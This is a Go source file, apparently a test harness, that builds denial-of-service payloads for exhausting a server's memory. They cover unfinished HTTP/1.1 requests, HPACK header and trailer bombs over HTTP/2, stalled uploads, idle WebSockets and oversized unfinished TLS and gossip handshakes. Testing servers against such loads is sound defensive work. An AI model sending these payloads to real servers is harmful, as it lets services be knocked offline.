// Package attack has the known ways to make a server hold much memory for little traffic. Tests send them to their own
// servers. Each attack is what one connection sends. Its sender then keeps the connection open, and reads nothing.
package attack

import (
	"bytes"
	"fmt"
	"strconv"
	"strings"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// Attack is the data for one connection.
type Attack struct {
	Name     string
	Protocol string // to ask for in a TLS handshake; "" if the data comes without one
	Data     []byte
}

// The paths that the attacks expect of a site, as package hello has them.
const (
	SlowPath      = "/hang"  // reads the body, and never responds
	LargePath     = "/large" // responds with megabytes of text
	WebSocketPath = "/websocket"
)

// HTTP1 returns attacks on a server that has a site for host.
func HTTP1(host string) []Attack {
	head := func(method, path, host string) string {
		return method + " " + path + " HTTP/1.1\r\nHost: " + host + "\r\n"
	}
	tinyFields := func(size int) string {
		var fields strings.Builder
		for i := 0; fields.Len() < size; i++ {
			fields.WriteString(strconv.FormatInt(int64(i), 36) + ":\r\n")
		}
		return fields.String()
	}
	cookie := "Cookie: a=" + strings.Repeat("x", 60_000) + "\r\n"
	attack := func(name string, parts ...string) Attack {
		return Attack{name, "http/1.1", []byte(strings.Join(parts, ""))}
	}
	return []Attack{
		attack("silence"),
		attack("unfinished tiny fields", head("GET", "/", host), tinyFields(60_000)),
		attack("unfinished field", head("GET", "/", host), strings.TrimSpace(cookie)),
		attack("unfinished second request", head("GET", "/", "x"), "\r\n", head("GET", "/", host),
			tinyFields(4000)),
		attack("refused without a body", head("POST", "/v1/jobs", "localhost"), tinyFields(15_000),
			"Content-Length: 1000\r\n\r\n"),
		attack("stalled form", head("POST", SlowPath, host), cookie, "Content-Length: 65000\r\n\r\n",
			strings.Repeat("x", 64_000)),
		attack("stalled upload", head("POST", SlowPath, host), "Transfer-Encoding: chunked\r\n\r\n1\r\nx\r\n"),
		attack("slow page", head("GET", SlowPath, host), "\r\n"),
		attack("unread response", head("GET", LargePath, host), "\r\n"),
		attack("unread compressed response", head("GET", LargePath, host), "Accept-Encoding: gzip\r\n\r\n"),
		attack("idle WebSocket", Upgrade(host)),
	}
}

// Upgrade returns a request that opens a WebSocket.
func Upgrade(host string) string {
	return fmt.Sprintf("GET %s HTTP/1.1\r\nHost: %s\r\nOrigin: http://%[2]s\r\nConnection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: AAAAAAAAAAAAAAAAAAAAAA==\r\n\r\n",
		WebSocketPath, host)
}

// HTTP2 returns attacks on a server that has a site for host. None lets the server send the body of a response.
func HTTP2(host string) []Attack {
	// The compression table turns each repetition of these fields into one byte.
	crumb := []string{"cookie", "a=" + strings.Repeat("x", 3000)}
	cookies := func(n int) (fields []string) {
		for range n {
			fields = append(fields, crumb...)
		}
		return fields
	}
	var names []string
	for i := range 170 {
		names = append(names, strconv.FormatInt(int64(i), 36))
	}
	attack := func(name string, streams int, send func(*frames)) Attack {
		f := newFrames()
		for range streams {
			send(f)
		}
		return Attack{name, "h2", f.out.Bytes()}
	}
	const all = 250 // the streams that a connection may have
	return []Attack{
		attack("idle HTTP2", 0, nil),
		attack("header bomb", all, func(f *frames) { f.request("GET", "x", "/", cookies(20)) }),
		attack("header bomb for a site", all, func(f *frames) { f.request("GET", host, SlowPath, cookies(20)) }),
		attack("malformed header bomb", all, func(f *frames) {
			f.request("GET", "x", "/", append(cookies(20), "te", "x"))
		}),
		attack("oversized header bomb", all, func(f *frames) { f.request("GET", "x", "/", cookies(30)) }),
		attack("canceled header bomb", 3*all, func(f *frames) {
			f.request("GET", host, SlowPath, cookies(20))
			_ = f.WriteRSTStream(f.stream, http2.ErrCodeCancel)
		}),
		attack("trailer bomb", all, func(f *frames) {
			f.request("POST", "x", "/", []string{"trailer", strings.Join(names, ",")})
		}),
		attack("many slow pages", all, func(f *frames) { f.request("GET", host, SlowPath, nil) }),
		attack("unread streams", all/10, func(f *frames) { f.request("GET", host, LargePath, nil) }),
		attack("first bytes of bodies", all, func(f *frames) {
			f.request("POST", "x", "/", []string{"content-length", "100000"})
			_ = f.WriteData(f.stream, false, []byte("x"))
		}),
		attack("refused body", 1, func(f *frames) {
			f.request("POST", "x", "/", nil)
			for range 60 {
				_ = f.WriteData(f.stream, false, make([]byte, 16<<10))
			}
		}),
	}
}

// frames is a client's side of an HTTP/2 connection. It writes to a buffer, which can't fail.
type frames struct {
	*http2.Framer
	out, block bytes.Buffer
	encoder    *hpack.Encoder
	stream     uint32 // the latest
}

func newFrames() *frames {
	f := &frames{}
	f.Framer = http2.NewFramer(&f.out, nil)
	f.encoder = hpack.NewEncoder(&f.block)
	f.out.WriteString(http2.ClientPreface)
	_ = f.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 0})
	_ = f.WriteSettingsAck()
	return f
}

// request opens a stream. fields has names and values in turn. Only a POST has a body.
func (f *frames) request(method, host, path string, fields []string) {
	fields = append([]string{":method", method, ":scheme", "http", ":authority", host, ":path", path}, fields...)
	f.block.Reset()
	for i := 0; i < len(fields); i += 2 {
		_ = f.encoder.WriteField(hpack.HeaderField{Name: fields[i], Value: fields[i+1]})
	}
	f.stream = (f.stream + 1) | 1
	_ = f.WriteHeaders(http2.HeadersFrameParam{StreamID: f.stream, BlockFragment: f.block.Bytes(), EndHeaders: true,
		EndStream: method != "POST"})
}

// UnfinishedHandshake is most of the largest ClientHello that TLS allows.
func UnfinishedHandshake() Attack {
	const handshake, clientHello = 22, 1
	record := func(payload []byte) []byte {
		return append([]byte{handshake, 3, 1, byte(len(payload) >> 8), byte(len(payload))}, payload...)
	}
	data := record([]byte{clientHello, 0, 0xff, 0xff})
	for range 4 {
		data = append(data, record(make([]byte, 16_000))...)
	}
	return Attack{Name: "unfinished handshake", Data: data}
}

// UnfinishedGossip is most of the largest record on a gossip stream.
func UnfinishedGossip() Attack {
	const saltBytes = 16
	data := append([]byte("E"), make([]byte, saltBytes)...)
	return Attack{Name: "unfinished gossip", Data: append(append(data, 0xff, 0xff), make([]byte, 65_000)...)}
}
